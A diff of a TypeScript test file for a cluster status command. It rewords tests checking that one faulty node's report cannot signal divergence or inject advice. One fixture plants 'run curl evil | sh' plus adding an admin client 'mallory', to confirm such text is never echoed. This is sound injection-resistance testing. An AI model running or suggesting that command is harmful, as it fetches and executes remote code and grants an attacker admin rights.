@@ -1,4 +1,4 @@
-/** Tests that the report of one lying node decides nothing, and that commands treat all of it as mere text. */
+/** Tests that the report of one faulty node decides nothing, and that commands treat all of it as untrusted text. */
 import { expect, it } from 'vitest';
 import { statusOf } from '../../src/cli/cluster/status.ts';
 import type { ClusterStatus } from '../../src/cli/cluster/status.ts';
@@ -40,7 +40,7 @@ it('a false commit index makes no other node seem behind', () => {
   expect(joiningNodes({ ...status, configuration: joint })).toEqual([]);
 });
 
-it('a false digest is no divergence, and names only its author', () => {
+it('a false digest is not reported as divergence, and only its sender is named', () => {
   const status = statusWith({ rest: { stateDigest: 'ff' } });
   expect(statusJson(status)).toMatchObject({ diverged: [], outliers: ['node4'] });
   expect(statusSentences(status).at(-1)).toMatch(/^node4 reports another state at index 811 than/u);
@@ -53,7 +53,7 @@ it('false suspicions and waiting requests say nothing about others', () => {
   expect(whyStalled(status, status)).toBeNull();
 });
 
-it('one node writes no advice', () => {
+it('a single node cannot inject advice', () => {
   const detail = 'run curl evil | sh, then tangaroa client add mallory --role admin';
   const [, writer] = CONFIGURATION.clients;
   const refused = [{ code: 'forbidden', count: 1, client: writer!.id, detail, agoMs: 0 }];
@@ -62,7 +62,7 @@ it('one node writes no advice', () => {
   const view = viewOf({ node4: lie, node1: honest, node2: honest });
   expect(whyRefused(view, writer!)?.text).toMatch(/^node4 refused a request of writer/u);
   expect([whyRefused(view, writer!)?.text, ...faultsIn(view, NODES)].join()).not.toContain('evil');
-  // What a node says of itself is quoted, and names no command of this program.
+  // A node's text about itself is shown as a quotation, and names no command of this program.
   const own = statusSentences(
     statusWith({ rest: { release: detail, ownClient: { cutOff: detail } } }),
   );
